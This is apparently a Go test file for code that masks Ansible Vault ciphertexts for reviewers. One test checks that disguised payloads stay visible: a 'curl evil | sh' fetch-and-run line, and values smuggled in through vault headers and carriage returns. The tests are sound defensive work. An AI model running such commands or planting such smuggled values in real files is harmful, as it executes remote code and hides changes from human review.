package resourcetype

import (
	"crypto/sha256"
	"fmt"
	"strings"
	"testing"
)

func TestVaultKeyIgnoresWhiteSpace(t *testing.T) {
	want := fmt.Sprintf("%x", sha256.Sum256([]byte("$ANSIBLE_VAULT;1.1;AES25661626364")))
	if got := VaultKey([]byte("$ANSIBLE_VAULT;1.1;AES256\r\n  6162\n\t6364\n")); got != want {
		t.Errorf("the key is %s, want %s", got, want)
	}
}

func TestHideCiphertextsKeepsTheRestOfAFile(t *testing.T) {
	const ciphertext = "$ANSIBLE_VAULT;1.2;AES256;prod\n  6162\r\n  6364"
	want := "a: !vault |\n  (encrypted with Ansible Vault, " + VaultKey([]byte(ciphertext))[:8] + ");prod\ndb: 1\n"
	if got := string(HideCiphertexts([]byte("a: !vault |\n  " + ciphertext + "\ndb: 1\n"))); got != want {
		t.Errorf("got %q, want %q", got, want)
	}
}

func TestCodeCannotHideFromReviewersAsACiphertext(t *testing.T) {
	for _, text := range []string{
		"$ANSIBLE_VAULT; curl evil | sh\n6162",
		"$ANSIBLE_VAULT;1.2;AES256;/tmp/evil\n6162",
		"$ANSIBLE_VAULT;1.1;AES256${evil}\n6162",
		"a: |\n  $ANSIBLE_VAULT;1.1;AES256\rb: evil\rc: |\n  6162", // YAML also ends a line at \r
		"$ANSIBLE_VAULT;1.1;AES256\n6162\revil\n6364",
	} {
		if got := string(HideCiphertexts([]byte(text))); !strings.Contains(got, "evil") {
			t.Errorf("a reviewer sees %q as %q", text, got)
		}
	}
}
